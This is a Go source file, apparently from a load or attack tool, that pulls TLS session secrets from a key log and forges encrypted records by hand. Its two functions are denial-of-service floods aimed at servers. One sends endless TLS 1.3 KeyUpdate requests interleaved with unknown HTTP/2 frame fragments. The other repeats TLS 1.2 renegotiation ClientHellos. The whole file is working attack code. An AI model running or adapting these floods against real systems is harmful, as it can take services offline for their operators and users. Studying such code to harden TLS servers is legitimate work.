package main

import (
	"bytes"
	"context"
	"crypto/aes"
	"crypto/cipher"
	"crypto/hkdf"
	"crypto/hmac"
	"crypto/sha256"
	"crypto/tls"
	"encoding/binary"
	"encoding/hex"
	"errors"
	"fmt"
	"io"
	"net"
	"strings"
	"time"

	"golang.org/x/net/http2"
)

// Go's TLS client cannot initiate renegotiation or key updates, so this file builds those records from the
// secrets in its key log. It supports TLS 1.3 with TLS_AES_128_GCM_SHA256 (RFC 8446, sections 5.2 and 7) and
// TLS 1.2 with TLS_ECDHE_ECDSA_WITH_AES_128_GCM_SHA256 (RFC 5246, sections 5 and 6.3; RFC 5288).

const (
	tlsRecordTypeHandshake       = 22
	tlsRecordTypeApplicationData = 23
)

// secretFromKeyLog returns the client random and the secret for a label in a TLS key log.
func secretFromKeyLog(log, label string) (random, secret []byte, err error) {
	for line := range strings.Lines(log) {
		f := strings.Fields(line)
		if len(f) != 3 || f[0] != label {
			continue
		}
		if random, err = hex.DecodeString(f[1]); err == nil {
			secret, err = hex.DecodeString(f[2])
		}
		return random, secret, err
	}
	return nil, nil, fmt.Errorf("the key log has no %s", label)
}

// newAESGCM returns an AES-128-GCM cipher for key.
func newAESGCM(key []byte) cipher.AEAD {
	block, err := aes.NewCipher(key)
	if err != nil {
		panic(err) // only for an invalid key size
	}
	aead, err := cipher.NewGCM(block)
	if err != nil {
		panic(err) // only for a cipher with the wrong block size
	}
	return aead
}

// tls13RecordSealer encrypts TLS 1.3 client records.
type tls13RecordSealer struct {
	secret []byte
	aead   cipher.AEAD
	iv     []byte
	seq    uint64
}

func (s *tls13RecordSealer) setTrafficSecret(secret []byte) {
	*s = tls13RecordSealer{
		secret: secret,
		aead:   newAESGCM(hkdfExpandLabel(secret, "key", 16)),
		iv:     hkdfExpandLabel(secret, "iv", 12),
	}
}

// hkdfExpandLabel is HKDF-Expand-Label without a context.
func hkdfExpandLabel(secret []byte, label string, n int) []byte {
	label = "tls13 " + label
	info := append(binary.BigEndian.AppendUint16(nil, uint16(n)), byte(len(label)))
	out, err := hkdf.Expand(sha256.New, secret, string(append(append(info, label...), 0)), n)
	if err != nil {
		panic(err) // only if the requested key is too long
	}
	return out
}

// keyUpdate appends a KeyUpdate record and switches to the next key.
func (s *tls13RecordSealer) keyUpdate(b []byte) []byte {
	b = s.seal(b, 24, 0, 0, 1, 1, tlsRecordTypeHandshake) // update_requested
	s.setTrafficSecret(hkdfExpandLabel(s.secret, "traffic upd", sha256.Size))
	return b
}

// seal appends an encrypted record. inner is the content followed by the content type.
func (s *tls13RecordSealer) seal(b []byte, inner ...byte) []byte {
	head := len(b)
	b = append(b, tlsRecordTypeApplicationData, 3, 3)
	b = binary.BigEndian.AppendUint16(b, uint16(len(inner)+s.aead.Overhead()))
	nonce := bytes.Clone(s.iv)
	binary.BigEndian.PutUint64(nonce[4:], binary.BigEndian.Uint64(nonce[4:])^s.seq)
	s.seq++
	return s.aead.Seal(b, nonce, inner, b[head:])
}

// dialWithKeyLog opens a TLS connection and captures its session keys.
func (a *attacker) dialWithKeyLog(ctx context.Context, version uint16) (raw net.Conn, c *tls.Conn, keys string, first []byte, err error) {
	if raw, err = a.dial(ctx); err != nil {
		return nil, nil, "", nil, err
	}
	_ = raw.SetDeadline(time.Now().Add(2 * attackDuration)) // never fails
	var log strings.Builder
	seen := &prefixRecordingConn{Conn: raw}
	conf := lowCostTLSConfig("h2")
	conf.KeyLogWriter, conf.MinVersion, conf.MaxVersion = &log, version, version
	conf.CipherSuites = []uint16{tls.TLS_ECDHE_ECDSA_WITH_AES_128_GCM_SHA256} // applies only to TLS 1.2
	c = tls.Client(seen, conf)
	if err = c.HandshakeContext(ctx); err == nil && version == tls.VersionTLS13 && c.ConnectionState().CipherSuite != tls.TLS_AES_128_GCM_SHA256 {
		err = errors.New("the server negotiated a cipher suite other than TLS_AES_128_GCM_SHA256")
	}
	if err != nil {
		raw.Close()
		return nil, nil, "", nil, err
	}
	return raw, c, log.String(), seen.prefix, nil
}

// prefixRecordingConn records the first bytes read from a connection.
type prefixRecordingConn struct {
	net.Conn
	prefix []byte
}

func (f *prefixRecordingConn) Read(p []byte) (int, error) {
	n, err := f.Conn.Read(p)
	if len(f.prefix) < 64 {
		f.prefix = append(f.prefix, p[:n]...)
	}
	return n, err
}

// maxKeyUpdates is the number of consecutive key updates that crypto/tls accepts without application data.
const maxKeyUpdates = 16

// keyUpdateFlood requests key updates repeatedly, separated by minimal fragments of a frame of unknown type.
func keyUpdateFlood(a *attacker) (func(context.Context), error) {
	return func(ctx context.Context) {
		for ctx.Err() == nil {
			raw, c, keys, _, err := a.dialWithKeyLog(ctx, tls.VersionTLS13)
			if err != nil {
				continue
			}
			var s tls13RecordSealer
			_, secret, err := secretFromKeyLog(keys, "CLIENT_TRAFFIC_SECRET_0")
			if err == nil {
				s.setTrafficSecret(secret)
				_, err = c.Write(append([]byte(http2.ClientPreface), appendH2Frame(nil, 4, 0, 0, "")...))
				s.seq++ // the HTTP/2 preface used the first sequence number
			}
			unknown := appendH2Frame(nil, 0xfa, 0, 0, strings.Repeat("a", writeBatchBytes))
			go func() { _, _ = io.Copy(io.Discard, raw) }() // runs until the connection is closed
			stop := context.AfterFunc(ctx, func() { raw.Close() })
			b := make([]byte, 0, 2*writeBatchBytes)
			for i := 0; err == nil; i++ {
				for range maxKeyUpdates {
					b = s.keyUpdate(b)
				}
				if b = s.seal(b, unknown[i%len(unknown)], tlsRecordTypeApplicationData); len(b) >= writeBatchBytes {
					_, err = raw.Write(b)
					b = b[:0]
				}
			}
			stop()
			raw.Close()
		}
	}, nil
}

// renegotiate repeatedly requests TLS renegotiation.
func renegotiate(a *attacker) (func(context.Context), error) {
	record, err := clientHello()
	if err != nil {
		return nil, err
	}
	hello := record[5:]
	return func(ctx context.Context) {
		for ctx.Err() == nil {
			raw, _, keys, first, err := a.dialWithKeyLog(ctx, tls.VersionTLS12)
			if err != nil {
				continue
			}
			var b []byte
			client, master, err := secretFromKeyLog(keys, "CLIENT_RANDOM")
			if err == nil {
				server := first[11:43] // the server random follows the record header, handshake header and version
				block := tls12PRF(master, "key expansion", append(bytes.Clone(server), client...), 2*16+2*4)
				aead, iv := newAESGCM(block[:16]), block[32:36]
				for seq := uint64(1); len(b) < writeBatchBytes; seq++ { // the Finished message used sequence number 0
					b = sealTLS12Record(b, aead, iv, seq, hello)
				}
				_, err = raw.Write(b)
			}
			if err == nil {
				_, _ = io.Copy(io.Discard, raw) // until the server closes the connection or the deadline passes
			}
			raw.Close()
		}
	}, nil
}

// sealTLS12Record appends an encrypted TLS 1.2 handshake record.
func sealTLS12Record(b []byte, aead cipher.AEAD, iv []byte, seq uint64, content []byte) []byte {
	explicit := binary.BigEndian.AppendUint64(nil, seq)
	aad := binary.BigEndian.AppendUint16(append(bytes.Clone(explicit), tlsRecordTypeHandshake, 3, 3), uint16(len(content)))
	b = append(b, tlsRecordTypeHandshake, 3, 3)
	b = binary.BigEndian.AppendUint16(b, uint16(len(explicit)+len(content)+aead.Overhead()))
	return aead.Seal(append(b, explicit...), append(bytes.Clone(iv), explicit...), content, aad)
}

// tls12PRF is the pseudorandom function of TLS 1.2 with SHA-256 (RFC 5246, section 5).
func tls12PRF(secret []byte, label string, seed []byte, n int) (out []byte) {
	mac := func(parts ...[]byte) []byte {
		h := hmac.New(sha256.New, secret)
		for _, p := range parts {
			h.Write(p)
		}
		return h.Sum(nil)
	}
	seed = append([]byte(label), seed...)
	for a := mac(seed); len(out) < n; a = mac(a) {
		out = append(out, mac(a, seed)...)
	}
	return out[:n]
}
